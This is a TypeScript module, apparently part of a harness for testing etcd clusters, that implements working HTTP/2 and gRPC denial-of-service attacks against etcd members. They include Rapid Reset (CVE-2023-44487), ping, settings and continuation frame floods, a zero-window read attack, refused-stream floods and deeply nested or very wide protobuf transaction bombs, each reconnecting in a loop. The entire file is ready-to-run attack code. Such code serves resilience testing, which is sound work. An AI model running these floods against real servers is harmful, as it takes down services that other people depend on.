// Attacks on the etcd API. They need members with `--etcd`.
import type { Attack, Target } from '../attack.ts';
import {
  callFrames,
  cancelCode,
  deepTransaction,
  frame,
  frameFlags,
  frameTypes,
  grpcMessage,
  headerBlock,
  preface,
  protobuf,
  repeat,
  uint32,
  wideTransaction,
} from '../grpc-frames.ts';
import { dial, pause, waitForClose, write } from '../raw-connection.ts';

const retryMs = 100;
const rangeHeaders = headerBlock('/etcdserverpb.KV/Range');
/** Reads the 1 MB that `fillStore` has written. */
const largeRange = grpcMessage(protobuf({ 1: 'stored/', 2: 'stored0' }));

/** The input of one connection. Once it ends, the connection stays open. */
type Traffic = () => Iterable<Buffer>;

/** Keeps one connection to each member open for each kind of traffic, and discards what the member sends. */
async function send(target: Target, kinds: readonly Traffic[], windowBytes?: number): Promise<void> {
  const keepOpen = async (port: number, traffic: Traffic): Promise<void> => {
    while (!target.signal.aborted) {
      const socket = await dial(target, port);
      if (socket !== null) {
        socket.resume().write(preface(windowBytes));
        for (const chunk of traffic()) {
          if (!(await write(socket, chunk))) break;
          target.count('chunks');
        }
        await waitForClose(socket);
      }
      await pause(target, retryMs);
    }
  };
  await Promise.all(target.members.flatMap(({ clientPort }) => kinds.map(async (kind) => keepOpen(clientPort, kind))));
}

function flood(repeated: Buffer, first: Buffer = Buffer.alloc(0)): Traffic {
  const chunk = repeat(repeated, Math.floor(65_536 / repeated.length));
  return function* () {
    yield first;
    for (;;) yield chunk;
  };
}

/** Starts calls as fast as the member reads them, `perChunk` at a time. */
function calls(perChunk: number, encode: (stream: number) => Buffer, chunks = Number.POSITIVE_INFINITY): Traffic {
  return function* () {
    for (let chunk = 0; chunk < chunks; chunk++)
      yield Buffer.concat(Array.from({ length: perChunk }, (_, i) => encode(2 * (chunk * perChunk + i) + 1)));
  };
}

const reset = (stream: number): Buffer => frame(frameTypes.reset, frameFlags.none, stream, uint32(cancelCode));

/** CVE-2023-44487. A canceled stream does not count against the limit that HTTP/2 enforces. */
export const grpcRapidReset: Attack = {
  name: 'grpc-rapid-reset',
  summary: 'starts large etcd reads and cancels them as fast as possible',
  run: async (target) => {
    const atOnce = calls(256, (stream) => Buffer.concat([callFrames(stream, rangeHeaders, largeRange), reset(stream)]));
    // The member has started each of these reads when it is canceled.
    const later = calls(256, (stream) =>
      Buffer.concat([callFrames(stream, rangeHeaders, largeRange), ...(stream > 1_000 ? [reset(stream - 1_000)] : [])]),
    );
    await send(target, [atOnce, atOnce, later, later]);
  },
};

/** CVE-2019-9512, CVE-2019-9515, CVE-2019-9518 and CVE-2024-27983. */
export const grpcFrameFloods: Attack = {
  name: 'grpc-frame-floods',
  summary: 'floods each member with the pings, settings, priorities, empty data and continuations of HTTP/2',
  run: async (target) => {
    const { none } = frameFlags;
    await send(target, [
      flood(frame(frameTypes.ping, none, 0, Buffer.alloc(8))),
      flood(frame(frameTypes.settings, none, 0)),
      flood(frame(frameTypes.priority, none, 1, Buffer.alloc(5))),
      flood(frame(frameTypes.data, none, 1), callFrames(1, rangeHeaders, Buffer.alloc(0))),
      flood(frame(frameTypes.continuation, none, 1), frame(frameTypes.headers, none, 1, rangeHeaders)),
    ]);
  },
};

/** CVE-2019-9517. */
export const grpcZeroWindow: Attack = {
  name: 'grpc-zero-window',
  summary: 'sends 1,000 etcd reads of 1 MB on 4 connections to each member, and opens no window for the responses',
  run: async (target) => {
    const reads = calls(1_000, (stream) => callFrames(stream, rangeHeaders, largeRange), 1);
    await send(target, [reads, reads, reads, reads], 0);
  },
};

export const grpcRefusedStreams: Attack = {
  name: 'grpc-refused-streams',
  summary: 'sends 1 MB on each of many streams that the member refuses',
  run: async (target) => {
    const body = Buffer.alloc(1_000_000);
    const refused = [headerBlock('/', { ':method': 'HEAD' }), headerBlock('/')];
    await send(
      target,
      refused.map((headers) => calls(1, (stream) => callFrames(stream, headers, body))),
    );
  },
};

export const grpcProtobufBombs: Attack = {
  name: 'grpc-protobuf-bombs',
  summary: 'sends etcd transactions with a million empty operations, or with 5,000 levels',
  run: async (target) => {
    const headers = headerBlock('/etcdserverpb.KV/Txn');
    // Each call ends at once, and is then reset to make room for the next.
    const bombs = [wideTransaction(), deepTransaction(5_000)].map((txn) => grpcMessage(txn));
    const kinds = bombs.map((bomb) =>
      calls(1, (stream) =>
        Buffer.concat([callFrames(stream, headers, bomb), ...(stream > 2 ? [reset(stream - 2)] : [])]),
      ),
    );
    await send(target, kinds);
  },
};
